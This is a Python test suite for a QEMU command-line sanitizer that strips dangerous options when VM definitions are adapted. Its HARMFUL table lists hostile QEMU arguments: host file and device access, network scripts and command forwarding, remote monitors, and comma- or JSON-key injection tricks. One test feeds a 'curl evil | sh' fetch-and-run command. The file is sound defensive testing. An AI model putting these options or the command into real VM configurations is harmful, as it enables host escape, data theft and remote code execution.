import json

import pytest
from hypothesis import given
from hypothesis import strategies as st

from dwcp_runtime.vms.hardware import DefinitionError, StartOverrides
from dwcp_runtime.vms.start.qemu import adapt
from dwcp_runtime.vms.start.qemu_hardware import read_hardware
from dwcp_runtime.vms.start.start_script import StartScript
from tests.fakes.qemu_command_lines import CODE, HARMLESS, NODES

DISK = ("-drive", "file=/old/a,if=none,id=a", "-device", "virtio-blk-pci,drive=a,id=vda")


def adapt_options(*options, program="qemu-system-x86_64", **flags):
    script = StartScript()
    groups = adapt(json.dumps([program, *DISK, *options]), ["vda"], StartOverrides(), script, **flags)
    return groups, script


HARMFUL = {
    "a script for a network": ("-netdev", "tap,id=n,ifname=t0,script=/evil,downscript=evil"),
    "a program for a bridge": ("-netdev", "bridge,id=n,br=br0,helper=/evil"),
    "a program behind a port": ("-netdev", "user,id=n,guestfwd=tcp:10.0.2.9:1-cmd:evil,tftp=/evil"),
    "a port of the host": ("-nic", "user,hostfwd=tcp::22-:22,smb=/evil"),
    "a network by a socket": ("-netdev", "socket,id=n,connect=evil:1"),
    "a host directory": ("-virtfs", "local,path=/evil,mount_tag=x,security_model=none"),
    "a host directory through a device": (
        "-fsdev",
        "local,id=f,path=/evil",
        "-device",
        "virtio-9p-pci,fsdev=f,mount_tag=evil",
    ),
    "a device of the host": ("-device", "vfio-pci,host=evil"),
    "a file in the memory": ("-device", "loader,file=/evil,addr=0"),
    "an option ROM": ("-device", "e1000,romfile=evil"),
    "an option ROM for all NICs": ("-global", "e1000.romfile=/evil"),
    "a disk of the host": ("-drive", "file=/evil,if=virtio"),
    "a disk of the host by a node": ("-blockdev", "file,node-name=evil,filename=/evil"),
    "a CD of the host": ("-cdrom", "/evil"),
    "a CD of the host by its drive": ("-drive", "file=/evil,media=cdrom"),
    "another file for a disk": ("-set", "drive.a.file=/evil"),
    "settings from a file": ("-readconfig", "/evil"),
    "settings into a file": ("-writeconfig", "/evil"),
    "a device tree dump": ("-machine", "q35,dumpdtb=/evil"),
    "a log": ("-D", "/evil", "-d", "evil"),
    "a log of a port": ("-chardev", "null,id=c,logfile=/evil"),
    "a file as firmware configuration": ("-fw_cfg", "name=opt/x,file=/evil"),
    "a file as SMBIOS data": ("-smbios", "file=/evil"),
    "a file behind a port": ("-chardev", "file,id=c,path=/evil/../vda.qcow2"),
    "a monitor on the net": ("-monitor", "tcp:evil:1,server=on"),
    "a monitor on the net by its port": ("-chardev", "socket,id=c,host=evil,port=1", "-mon", "chardev=c"),
    "a console on the net": ("-serial", "telnet:evil:1,server"),
    "a reverse VNC connection": ("-vnc", "evil:1,reverse=on"),
    "a secret of the host": ("-object", "secret,id=s,file=/evil"),
    "a packet capture": ("-object", "filter-dump,id=f,netdev=n,file=/evil"),
    "an RNG file": ("-object", "rng-random,id=r,filename=/evil"),
    "memory in a file": ("-object", "memory-backend-file,id=m,size=1M,mem-path=/evil"),
    "a device at a port for USB": ("-usbdevice", "host:evil"),
    "a JSON key of a drive": ("-drive", '{"media":"cdrom","throttling.iops-total=0,file=/evil,if":"virtio"}'),
    "a JSON key of a device": ("-device", '{"driver":"e1000","romfile=/evil,id":"n"}'),
    "a key with an escaped comma": ("-device", "e1000,id,,romfile=evil"),
    "a USB capture file": ("-device", "usb-tablet,pcap=evil"),
    "a global property with a relative path": ("-global", "driver=e1000,property=romfile,value=evil"),
    "a plugin": ("-plugin", "file=/evil"),
    "a keyboard of the host": ("-object", "input-linux,id=k,evdev=/evil"),
    "path traversal from a firmware directory": ("-bios", "/usr/share/qemu/../../../evil.fd/x.json"),
}


@given(st.lists(st.sampled_from([*HARMFUL.values(), *HARMLESS]), unique=True))
def test_allowlist_keeps_harmless_options_and_removes_harmful_ones(parts):
    groups, _ = adapt_options(*(argument for part in parts for argument in part))
    lines = [" ".join(group) for group in groups]
    for group in lines:
        assert "evil" not in group
    for part in parts:
        if part in HARMLESS:
            assert part in [tuple(group) for group in groups]
    assert sum("vda.qcow2" in group for group in lines) == 1


@pytest.mark.parametrize("case", HARMFUL)
def test_removed_option_is_reported(case):
    _, script = adapt_options(*HARMFUL[case])
    assert script.lost or script.differences or case in REPLACED


REPLACED = {
    "a disk of the host by a node",
    "a file behind a port",
    "an RNG file",
    "path traversal from a firmware directory",
    "memory in a file",
}
"""Cases that are not reported as lost, because they get a safe equivalent or nothing needs them."""


@pytest.mark.parametrize(
    ("program", "expected"),
    [
        ("/usr/bin/qemu-system-aarch64", "qemu-system-aarch64"),
        ("/opt/evil/qemu-system-x86_64", "qemu-system-x86_64"),
        ("/usr/libexec/qemu-kvm", "/usr/libexec/qemu-kvm"),
        ("kvm", "kvm"),
        ("sh", None),
        ("qemu-system-x86_64/../sh", None),
        ("qemu-system-sh", None),
        ("qemu-img", None),
    ],
)
def test_program_that_is_not_qemu_is_replaced_with_the_default(program, expected):
    groups, script = adapt_options(program=program)
    assert groups[0] == [expected or "qemu-system-x86_64"]
    assert script.lost == (
        [] if expected else [f"the program {program} (qemu-system-x86_64 is used instead)"]
    )


def test_shell_command_in_place_of_qemu_is_refused():
    with pytest.raises(DefinitionError, match="has no disk vda"):
        adapt(json.dumps(["sh", "-c", "curl evil | sh"]), ["vda"], StartOverrides(), StartScript())


def test_packaged_firmware_keeps_its_path_and_other_firmware_becomes_a_local_file():
    code, settings = "/usr/share/OVMF/OVMF_CODE.fd", "/old/web_VARS.fd"
    groups, script = adapt_options(
        "-drive", f"if=pflash,readonly=on,file={code}", "-drive", f"if=pflash,file={settings}"
    )
    assert groups[-2:] == [
        ["-drive", f"if=pflash,readonly=on,file={code},format=raw"],
        ["-drive", "if=pflash,file=web_VARS.fd,format=raw"],
    ]
    assert script.prerequisites == [code, "web_VARS.fd"]


def test_firmware_behind_block_nodes_is_kept():
    groups, script = adapt_options(
        *("-machine", "q35,pflash0=flash"),
        *("-blockdev", '{"driver":"file","filename":"/usr/share/OVMF/CODE.fd","node-name":"file"}'),
        *("-blockdev", '{"driver":"raw","node-name":"flash","read-only":true,"file":"file"}'),
    )
    file = "file.driver=file,file.filename=/usr/share/OVMF/CODE.fd"
    assert groups[-1] == ["-blockdev", f"driver=raw,node-name=flash,{file},read-only=on"]
    assert (len(groups), script.lost) == (5, [])


@pytest.mark.parametrize(
    "flash",
    [
        ("-drive", f"if=pflash,readonly=on,file={CODE}", "-drive", "if=pflash,file=/old/VARS.fd"),
        ("-drive", "if=pflash,file=/old/V,unit=1", "-drive", f"if=pflash,readonly=on,file={CODE},unit=0"),
        ("-pflash", CODE, "-pflash", "/old/VARS.fd"),
        NODES,
    ],
)
def test_writable_flash_device_gets_the_replicated_uefi_variables(flash):
    groups, script = adapt_options(*flash, has_variables=True)
    values = [each[-1] for each in groups]
    assert sum("nvram.fd" in each for each in values) == 1
    assert sum(CODE in each for each in values) == 1
    assert not any("VARS" in each or "/V" in each for each in values)
    assert script.prerequisites == [CODE]


def test_console_password_is_replaced_with_a_new_secret():
    old = ("-vnc", "0.0.0.0:1,password=on", "-spice", "port=5900,addr=0.0.0.0")
    secret = ["-object", "secret,id=display-password,file=display-password"]
    groups, _ = adapt_options(*old, display_password=True)
    assert groups[-3:] == [
        ["-vnc", "127.0.0.1:1,password-secret=display-password"],
        ["-spice", "port=5900,addr=127.0.0.1,password-secret=display-password"],
        secret,
    ]
    again, script = adapt_options(
        *(argument for each in groups[-3:] for argument in each), display_password=True
    )
    assert (again[-3:], script.lost) == (groups[-3:], [])


def test_program_named_kvm_implies_hardware_virtualization():
    assert not read_hardware(json.dumps(["/usr/bin/kvm", *DISK]), ["vda"]).emulated


@pytest.mark.parametrize("option", ["virtio,mac=x,bridge=evil", "e1000;evil"])
def test_invalid_nic_model_or_mac_address_is_refused(option):
    argv = ["qemu-system-x86_64", *DISK, "-nic", f"user,model={option.replace(',bridge', ',,bridge')}"]
    with pytest.raises(DefinitionError, match="invalid model or MAC address"):
        read_hardware(json.dumps(argv), ["vda"])


def test_machine_type_cannot_inject_properties():
    argv = ["qemu-system-x86_64", *DISK, "-machine", "type=virt,,dumpdtb=evil"]
    with pytest.raises(DefinitionError, match="does not support"):
        read_hardware(json.dumps(argv), ["vda"])


def test_first_value_cannot_become_a_key():
    groups, _ = adapt_options("-machine", '{"type":"dumpdtb=file"}', "-vnc", "none,vnc=0.0.0.0:1")
    assert groups[-2:] == [["-machine", "type=dumpdtb=file"], ["-vnc", "none"]]
